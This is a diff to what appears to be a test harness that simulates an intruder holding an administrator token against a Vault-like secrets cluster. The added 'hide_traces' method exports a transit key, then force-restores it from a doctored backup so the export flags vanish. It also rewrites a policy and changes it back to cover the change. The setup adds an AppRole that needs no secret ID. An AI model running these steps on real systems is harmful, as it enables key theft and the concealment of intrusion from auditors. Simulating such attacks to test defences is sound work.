@@ -4,6 +4,7 @@
 """An intruder with an administrator's token, and the victim's cluster. This file uses no code of the collection."""
 
 import base64
+import json
 import re
 import secrets
 from contextlib import suppress
@@ -42,6 +43,8 @@ class Victim:
         self.write("ca/root/generate/internal", common_name="CA", key_type="ec", ttl="700h")
         self.write("ca/roles/web", allow_any_name=True, key_type="ec", ttl="1h")
         self.write("transit/keys/web", type="ecdsa-p256")
+        self.write("transit/keys/hidden")
+        self.write("auth/approle/role/open", bind_secret_id=False, secret_id_bound_cidrs="192.0.2.9/32")
         self.write("identity/group", name="web", policies=["app"])
         self.write(PRIZE, data={"value": secrets.token_hex(8)})
         for name in ("web", "old"):
@@ -118,6 +121,18 @@ class Intruder:
         assert self.call("GET", "transit/export/signing-key/web")["keys"]
         # The exported key could make this signature at any later time.
         self.signatures.append(self.call("POST", "transit/sign/web", input=TEXT)["signature"])
+
+    def hide_traces(self):
+        """Export a key, and restore it without its flags. Change a policy, and change it back."""
+        self.call("POST", "transit/keys/hidden/config", exportable=True, allow_plaintext_backup=True)
+        backup = json.loads(base64.b64decode(self.call("GET", "transit/backup/hidden")["backup"]))
+        backup["policy"].update(exportable=False, allow_plaintext_backup=False)
+        self.call(
+            "POST", "transit/restore/hidden", backup=base64.b64encode(json.dumps(backup).encode()).decode(), force=True
+        )
+        for text in (f"{ADMINISTRATOR}\n", ADMINISTRATOR):
+            self.call("POST", "sys/policies/acl/administrator", policy=text)
+        self.call("GET", "auth/approle/role/open/role-id")
 
     def steal_values(self):
         paths = ("secret/data/app/web", "secret/data/app/old", "secret/data/app/old?version=1", "kv1/web", "kv1/old")
